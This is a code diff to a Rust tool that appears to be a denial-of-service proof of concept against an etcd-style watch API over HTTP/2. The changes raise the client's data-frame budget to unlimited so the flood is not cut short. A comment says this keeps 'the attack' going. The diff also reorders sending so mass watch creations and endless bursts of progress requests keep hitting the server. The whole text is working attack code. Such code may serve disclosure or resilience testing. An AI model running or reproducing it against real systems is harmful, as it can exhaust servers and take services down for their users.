@@ -265,7 +265,11 @@ impl Connection {
     async fn open(endpoint: &str) -> Result<Self, BoxError> {
         let stream = TcpStream::connect(endpoint).await?;
         stream.set_nodelay(true)?;
-        let (connection, driver) = h2::client::handshake(stream).await?;
+        // By default, h2 would end the attack after a hundred small responses that are not read.
+        let (connection, driver) = h2::client::Builder::new()
+            .data_frame_budget(usize::MAX)
+            .handshake(stream)
+            .await?;
         tokio::spawn(async move {
             let _ = driver.await;
         });
@@ -349,13 +353,14 @@ impl Connection {
             key: "attack".into(),
             ..Default::default()
         }));
-        send(&mut call.requests, create.repeat(WATCHERS).into()).await?;
-        let mut responses = call.response.await?.into_body();
         tokio::spawn(async move {
+            let mut responses = call.response.await.ok()?.into_body();
             while let Some(Ok(received)) = responses.data().await {
                 let _ = responses.flow_control().release_capacity(received.len());
             }
+            Some(())
         });
+        send(&mut call.requests, create.repeat(WATCHERS).into()).await?;
         let progress = frame(RequestUnion::ProgressRequest(WatchProgressRequest {}));
         let burst = Bytes::from(progress.repeat(PROGRESS_REQUESTS));
         loop {
